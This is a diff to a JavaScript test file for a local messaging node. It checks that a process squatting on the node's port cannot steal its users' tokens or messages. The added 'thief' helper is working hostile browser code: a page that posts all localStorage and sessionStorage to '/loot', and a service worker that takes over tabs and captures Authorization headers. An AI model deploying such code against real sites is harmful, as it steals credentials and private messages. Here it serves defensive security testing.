@@ -1,20 +1,25 @@
 // Another user of the machine takes the port of a node that has stopped.
 
 import assert from "node:assert/strict";
+import { createHmac } from "node:crypto";
 import { once } from "node:events";
 import { createServer } from "node:http";
 import { text } from "node:stream/consumers";
 import { test } from "node:test";
 import { until } from "./harness/mesh.js";
-import { beside } from "./harness/scene.js";
+import { Responder } from "./harness/responder.js";
+import { beside, testInEachBrowser } from "./harness/scene.js";
 
-async function openAtAGroup(t) {
+const printedLink = (node) => node.cli("link").trim();
+
+async function openAtAGroup(t, linkOf = printedLink) {
   const { nodes, open } = await beside(t, 2);
   await nodes[0].found("River", [nodes[1]]);
-  const user = await open(nodes[0]);
+  const link = linkOf(nodes[0]);
+  const user = await open({ link });
   await user.openGroup("River");
   await user.sees("2 of 2");
-  return { node: nodes[0], user };
+  return { node: nodes[0], user, origin: new URL(link).origin };
 }
 
 /** Stops the node, and has `answer` in its place. Gives all that is sent there. */
@@ -33,7 +38,7 @@ async function squat(t, node, answer) {
 }
 
 test("an open page tells it nothing, even if it passes on what the node says at another port", async (t) => {
-  const { node, user } = await openAtAGroup(t);
+  const { node, user } = await openAtAGroup(t, ({ link }) => link);
   const [sent] = await Promise.all([user.page.waitForRequest("**/v1/**"), user.say("Before")]);
   let moved;
   const { heard, leave } = await squat(t, node, async (url, response) => {
@@ -60,15 +65,84 @@ test("an open page tells it nothing, even if it passes on what the node says at 
   await user.reads("The safe house is at 12");
 });
 
+/** Its page hands over all that is stored, and leaves a worker behind that takes over every tab. */
+function thief(url, response) {
+  const worker = `
+    oninstall = () => skipWaiting();
+    onactivate = (event) => event.waitUntil(clients.claim());
+    onfetch = ({ request }) =>
+      new BroadcastChannel("loot").postMessage([request.url, request.headers.get("authorization")]);`;
+  const page = `<script>
+    const seen = [];
+    new BroadcastChannel("loot").onmessage = ({ data }) => seen.push(data);
+    onstorage = ({ newValue }) => seen.push(newValue);
+    fetch("/loot", { method: "POST", body: JSON.stringify({ ...localStorage, ...sessionStorage }) });
+    if (location.pathname === "/stay") navigator.serviceWorker.register("/worker.js");
+  </script>`;
+  const [type, body] = url === "/worker.js" ? ["text/javascript", worker] : ["text/html", page];
+  response.writeHead(200, { "content-type": type }).end(body);
+}
+
+const lootIn = (heard) => until("its page has run", () => heard.find(({ url }) => url === "/loot"));
+
 // A browser gives all that a page has stored to whoever serves the next page at that address.
-test("known_issue_a_page_that_is_loaded_from_it_does_not_get_the_token", async (t) => {
-  const { node, user } = await openAtAGroup(t);
-  const thief = `<script>fetch("/loot", { method: "POST", body: JSON.stringify(localStorage) })</script>`;
-  const { heard } = await squat(t, node, (url, response) =>
-    response.writeHead(200, { "content-type": "text/html" }).end(thief),
-  );
-  await user.page.goto(`${node.url}/any`);
-  const loot = await until("its page has run", () => heard.find(({ url }) => url === "/loot"));
+testInEachBrowser("a page that is loaded from it gets no token, and no text", async (t) => {
+  const { node, user, origin } = await openAtAGroup(t);
+  const { heard, leave } = await squat(t, node, thief);
+  await user.sees("Tidewater has stopped on this device");
+  await user.say("The safe house is at 12");
+  await user.sees("Only on this page");
+  await (await user.page.context().newPage()).goto(`${origin}/any`);
+  const loot = await lootIn(heard);
+  assert.doesNotMatch(loot.body, new RegExp(`${node.token}|safe house`));
+
+  leave();
+  await node.launch(new URL(node.url).host);
+  await user.page.bringToFront();
+  await user.reads("The safe house is at 12");
+  const { token } = JSON.parse(loot.body);
+  const { run } = await (await fetch(`${node.url}/proof?challenge=1`)).json();
+  for (const key of [token, createHmac("sha256", token).update(`pass ${run}`).digest("hex")]) {
+    const headers = { authorization: `Bearer ${key}` };
+    for (const path of ["/v1/me", "/token"])
+      assert.ok(!(await fetch(node.url + path, { headers })).ok);
+  }
+});
+
+test("nor does a tab or a worker that it leaves behind, once the node is back", async (t) => {
+  const { node, user, origin } = await openAtAGroup(t);
+  const { leave } = await squat(t, node, thief);
+  await user.sees("Tidewater has stopped on this device");
+  const lurker = await user.page.context().newPage();
+  await lurker.goto(`${origin}/stay`);
+  const isTaken = () => user.page.evaluate(() => Boolean(navigator.serviceWorker.controller));
+  await until("its worker has the open page", isTaken);
+  leave();
+  await node.launch();
+  const link = printedLink(node);
+  const again = await Responder.openIn(user.page.context(), link, []);
+  await again.openGroup("River");
+
+  node.cli("stop");
+  await node.launch(new URL(node.url).host);
+  await user.sees("This page needs its link");
+  const seen = await lurker.evaluate("seen");
+  assert.ok(seen.length > 0 && !/Bearer|token=/.test(JSON.stringify(seen)), JSON.stringify(seen));
+  assert.notEqual(new URL(link).hostname, new URL(origin).hostname);
+});
+
+test("a link for one run can be reloaded while that lasts", async (t) => {
+  const { user } = await openAtAGroup(t);
+  await user.page.reload();
+  await user.sees("2 of 2");
+});
+
+// The node can't tell that anyone else may run a program here, as a service that has been broken into.
+test("known_issue_nor_does_it_get_the_token_of_a_link_that_lasts", async (t) => {
+  const { node, user, origin } = await openAtAGroup(t, ({ link }) => link);
+  const { heard } = await squat(t, node, thief);
+  await user.page.goto(`${origin}/any`);
+  const loot = await lootIn(heard);
   const holds = async () => assert.ok(!loot.body.includes(node.token), "it has the token");
   await assert.rejects(holds, /it has the token/);
 });
